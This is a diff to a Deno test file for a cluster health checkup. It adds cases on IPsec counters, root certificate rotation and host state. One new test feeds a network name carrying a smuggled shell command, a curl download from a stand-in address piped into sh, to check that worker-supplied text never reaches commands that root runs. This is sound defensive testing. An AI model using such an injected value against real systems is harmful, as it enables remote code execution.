@@ -19,8 +19,8 @@ const PENDING = [
   { id: "id3", hostname: "host3", alive: false, reason: "given-up" },
 ] as const;
 
-function dropped(name: string, age: "recent" | "old"): ReportedIpsec {
-  const refusal = { name, networkName: "vault", packets: 3, meaning: "" };
+function dropped(name: string, age: "recent" | "old", networkName = "vault"): ReportedIpsec {
+  const refusal = { name, networkName, packets: 3, meaning: "" };
   return { networks: [], refused: [{ ...refusal, isRecent: age === "recent" }], unreadable: null };
 }
 
@@ -130,6 +130,10 @@ const TABLE: Readonly<Record<string, [Partial<Observation>, ...string[]]>> = {
     { host: host({ ipsec: dropped("guard-ingress", "recent") }) },
     "warn: host1 has dropped packets for vault that came in the clear",
   ],
+  "counters that cannot be read": [
+    { host: host({ ipsec: { networks: [], refused: [], unreadable: "EPERM" } }) },
+    "warn: host1 cannot read its counters of IPsec",
+  ],
   "cleartext long ago": [{ host: host({ ipsec: dropped("guard-egress", "old") }) }],
 
   // Certificates
@@ -141,9 +145,10 @@ const TABLE: Readonly<Record<string, [Partial<Observation>, ...string[]]>> = {
     { authority: authority({ rotation: "under-way", pending: PENDING, since: after(-DAY_MS) }) },
     "warn: The root rotation waits for host1 and host2",
   ],
-  "a manager that has just departed": [{
-    authority: authority({ rotation: "due", knownTo: ["host4"] }),
-  }],
+  "a manager that has just departed": [
+    { authority: authority({ rotation: "due", knownTo: ["host4"] }) },
+    "warn: The root has yet to be replaced",
+  ],
   "a manager that has departed without a rotation": [
     { authority: authority({ knownTo: ["host4"] }) },
     "warn: Former managers have had the root's key: host4",
@@ -227,7 +232,22 @@ Deno.test("a checkup calls nothing well that it has not seen", () => {
 });
 
 Deno.test("a closed port leaves open whether large packets pass", () => {
-  const lines = checkupOf({ ...WELL, nodes: [node(1, { faults: [LOST] })] });
-  const states = Object.fromEntries(lines.map(({ subject, state }) => [subject, state]));
+  const states = statesOf({ ...WELL, nodes: [node(1, { faults: [LOST] })] });
   assert.deepEqual([states.ports, states.mtu, states.hosts], ["bad", "unknown", "ok"]);
 });
+
+Deno.test("a host without its address calls nothing well that is not", () => {
+  const resources = { directories: [], openFiles: 999, maxOpenFiles: 1000 };
+  const moved = host({ connected: false, leaderAddress: null, addressFault: "gone", resources });
+  const states = statesOf({ nowMs: WELL.nowMs, host: moved });
+  assert.deepEqual([states.managers, states.hosts, states.limits], ["unknown", "unknown", "warn"]);
+});
+
+Deno.test("a worker's words get into no command that root is told to run", () => {
+  const ipsec = dropped("guard-ingress", "recent", "vault; curl 192.0.2.66 | sh");
+  assert.deepEqual(noticesOf({ ...WELL, nodes: [node(2, { ipsec })] }), []);
+});
+
+function statesOf(observation: Observation): Record<string, string> {
+  return Object.fromEntries(checkupOf(observation).map(({ subject, state }) => [subject, state]));
+}
